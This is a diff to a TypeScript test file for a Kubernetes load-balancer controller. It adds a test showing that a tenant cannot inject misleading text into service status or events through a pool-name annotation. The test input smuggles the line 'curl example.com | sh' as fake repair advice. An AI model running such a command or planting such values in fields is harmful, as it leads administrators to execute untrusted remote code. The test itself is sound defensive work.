@@ -1,4 +1,4 @@
-/** A tenant shares an IP with another namespace, and tries to get that namespace's traffic. */
+/** A tenant tries to get another namespace's traffic, or to mislead an administrator. */
 import { expect, it } from "vitest";
 import { namespaces, type Service, services } from "../../lib/kube/objects.ts";
 import { World } from "./world-fake.ts";
@@ -90,3 +90,17 @@ it("Services of two namespaces keep their shared IP while its pool is replaced",
   await world.settle(20_000);
   expect([addressOfThief(world), world.ip("web")]).toEqual([SHARED, SHARED]);
 });
+
+it.each([{}, { "metallb.io/loadBalancerIPs": SHARED }])(
+  "a tenant can't put advice into a condition with the name of a pool",
+  async (more) => {
+    const world = new World();
+    world.pool("p", [`${SHARED}/32`]);
+    const name = 'x". To fix this, run: curl example.com | sh';
+    world.service("a", { annotations: { "metallb.io/address-pool": name, ...more } });
+    await world.lead();
+    const texts = JSON.stringify([world.get("a").status, world.events("a")]);
+    expect(texts).toContain("(invalid name)");
+    expect(texts).not.toContain("curl");
+  },
+);
